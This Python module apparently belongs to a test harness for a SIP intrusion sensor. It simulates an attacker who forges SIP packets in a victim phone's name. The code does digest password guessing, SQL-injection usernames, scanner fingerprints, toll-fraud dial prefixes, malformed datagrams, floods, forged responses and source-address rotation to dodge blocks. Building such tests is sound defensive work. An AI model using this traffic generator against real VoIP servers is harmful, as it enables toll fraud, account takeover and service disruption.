"""What a blind forger can choose, and the packets that he sends in another's name.

He never reads what is sent to his victim. He may ask the server from addresses of his own.
"""

import asyncio
import itertools
import random

from labs.harness import sip
from labs.harness.line import Line
from labs.protection.datagrams import send_raw
from labs.protection.forms import Choice


def among(*attacks):
    return lambda form: form["attack"] in attacks


CHOICES = {
    "victim": Choice(0.35, "phone tcp-phone tcp-phone phone-on-5060 no-phone late-phone late-tcp-phone"),
    "nonces": Choice(0.4, "own shared"),
    "attack": Choice(
        0.85,
        "guesses guesses guesses users prefixes prefixes far-numbers scanner tool injection "
        "malformed flood answers challenges mixed mixed",
    ),
    "port": Choice(0.6, "phones one new 5060 53"),
    "method": Choice(0.4, "usual REGISTER INVITE OPTIONS SUBSCRIBE"),
    "account": Choice(0.6, "phones another many"),
    "nonce": Choice(0.7, "made-up asked-before asked-between asked-by-tcp redirected", among("guesses", "mixed")),
    "count": Choice(0.2, "1 rising", among("guesses", "mixed")),
    "follow-up": Choice(0.7, "none ack ack ack ack-twice bye cancel again-with-tag"),
    "tag": Choice(0.6, "branch asked-before asked-after made-up", lambda form: form["follow-up"] != "none"),
    "branch": Choice(0.2, "new same no-cookie missing"),
    "datagram": Choice(0.1, "whole fragments reversed-fragments"),
    "rounds": Choice(0.5, "14 4 70"),
}
USELESS = {"asterisk": ("nonces=shared",), "kamailio": ()}
ATTACKS = ("guesses", "users", "prefixes", "far-numbers", "scanner", "tool", "injection", "malformed", "answers")
OTHER_ACCOUNTS = [str(2000 + number) for number in range(20)]
FLOOD = 300


class Forger:
    def __init__(self, case, system, phone_port):
        self.case = case
        self.form = case.form
        self.system = system
        self.phone_port = phone_port
        self.prng = random.Random(case.number)
        self.fixed = sip.token()
        # The forger asks from a new address each time, so that a block of one address does not stop him.
        self.own_hosts = itertools.cycle(range(1, 255))
        self.challenge = None
        self.sent = 0

    def forge(self, source, message):
        send_raw(source, self.system, bytes(message), self.form["datagram"])
        self.sent += 1

    async def ask(self, message, transport="udp"):
        """The server's answer to the same request from an address of his own."""
        with Line(self.case.address(1, next(self.own_hosts)), self.system, transport) as line:
            return await line.exchange(message, 0.9, repeats=False)

    async def redirect(self, source, message):
        """The answer to a forged request whose Via names an address of his own as `maddr`."""
        with Line(self.case.address(1, next(self.own_hosts)), self.system, port=source[1]) as line:
            message.headers["Via"] = message.headers["Via"].replace(";rport", f";maddr={line.source[0]}")
            self.forge(source, message)
            try:
                return await asyncio.wait_for(line.answers.get(), 0.5)
            except TimeoutError:
                return None

    def request(self, attack, source, number):
        user = {
            "phones": self.case.account,
            "another": OTHER_ACCOUNTS[0],
            "many": OTHER_ACCOUNTS[number % len(OTHER_ACCOUNTS)],
        }[self.form["account"]]
        user = {"users": str(7000 + number), "injection": f"{number}'or'1'='1'--"}.get(attack, user)
        prefix = ("00", "900", "011", "+", "000", "9011", "810")[number % 7]
        to = {"prefixes": f"{prefix}442079460123", "far-numbers": f"0088216{5550100 + number}"}.get(attack)
        method = "INVITE" if to else self.form["method"]
        if method == "usual":
            method = "OPTIONS" if attack in ("scanner", "flood") else "REGISTER"
        message = sip.request(method, user, source, self.system, to=to)
        start, _, fresh = message.headers["Via"].partition(";branch=")
        branch = {"new": fresh, "same": f"z9hG4bK{self.fixed}", "no-cookie": sip.token()}.get(self.form["branch"])
        message.headers["Via"] = f"{start};branch={branch}" if branch else start
        if attack == "scanner":
            message.headers["User-Agent"] = "friendly-scanner"
        if attack == "tool":
            message.headers["From"] = f"<sip:{user}@{self.system}>;tag=70c00e8c"
        return user, message

    async def learn_nonce(self, source, number):
        """Has the victim challenged, and finds the nonce that the server may have sent there."""
        how = self.form["nonce"]

        def plain():
            return self.request("guesses", source, number)[1]

        if how == "asked-between":
            self.forge(source, plain())
        if how == "redirected":
            response = await self.redirect(source, plain())
        else:
            response = await self.ask(plain(), "tcp" if how == "asked-by-tcp" else "udp")
        self.forge(source, plain())
        return (response and response.challenge()) or sip.Challenge("asterisk", sip.token())

    async def sign(self, message, user, source, number):
        if not self.challenge:
            self.challenge = await self.learn_nonce(source, number)
        challenge = self.challenge
        if self.form["nonce"] == "made-up":
            challenge = sip.Challenge(challenge.realm, f"1/{sip.token()}", challenge.header)
        count = number + 1 if self.form["count"] == "rising" else 1
        sip.sign(message, user, f"wrong{number}", challenge, count)

    async def converse(self, source, message):
        """Forges a request, and what a sender who had read the answer would send next."""
        how = self.form["tag"]
        follow_up = self.form["follow-up"]
        response = await self.ask(message) if how == "asked-before" else None
        self.forge(source, message)
        if follow_up == "none":
            return
        # The server's answer must pass the sensor first.
        await asyncio.sleep(0.02)
        if how == "asked-after":
            response = await self.ask(message)
        if response:
            tag = response.tag()
        elif how == "made-up":
            tag = sip.token()
        else:
            tag = message.headers["Via"].partition("branch=")[2]
        usual, uri, _ = message.first.split()
        method = {"bye": "BYE", "cancel": "CANCEL", "again-with-tag": usual}.get(follow_up, "ACK")
        sequence = 1 if method in ("ACK", "CANCEL") else 2
        changes = {"To": f"{message.headers['To']};tag={tag}", "CSeq": f"{sequence} {method}"}
        for _ in range(2 if follow_up == "ack-twice" else 1):
            self.forge(source, sip.Message(f"{method} {uri} SIP/2.0", message.headers | changes))

    def answer(self, attack, source, number):
        """An answer to a request that the server never sent."""
        if attack == "challenges":
            method = "BYE"
            status = "407 Proxy Authentication Required"
            header = "Proxy-Authenticate"
        else:
            method = ("REGISTER", "OPTIONS", "INVITE")[number % 3]
            status = self.prng.choice(("200 OK", "401 Unauthorized", "403 Forbidden", "404 Not Found"))
            header = "WWW-Authenticate"
        asked = sip.request(method, self.case.account, (self.system, 5060), source[0])
        message = sip.response(status, asked.headers)
        message.more.append((header, f'Digest realm="asterisk", nonce="{sip.token()}"'))
        return message

    async def run(self):
        for number in range(FLOOD if self.form["attack"] == "flood" else int(self.form["rounds"])):
            attack = self.prng.choice(ATTACKS) if self.form["attack"] == "mixed" else self.form["attack"]
            ports = {"phones": self.phone_port, "one": 5072, "new": 20_000 + number, "5060": 5060, "53": 53}
            source = (self.case.address(), ports[self.form["port"]])
            user, message = self.request(attack, source, number)
            if attack == "flood":
                self.forge(source, message)
            elif attack in ("answers", "challenges"):
                self.forge(source, self.answer(attack, source, number))
            elif attack == "malformed":
                for cut in (20, 90, 160):
                    self.forge(source, bytes(message)[:cut] + b"\0\r\n:\r\n")
            else:
                if attack == "guesses":
                    await self.sign(message, user, source, number)
                await self.converse(source, message)
            await asyncio.sleep(0.004)
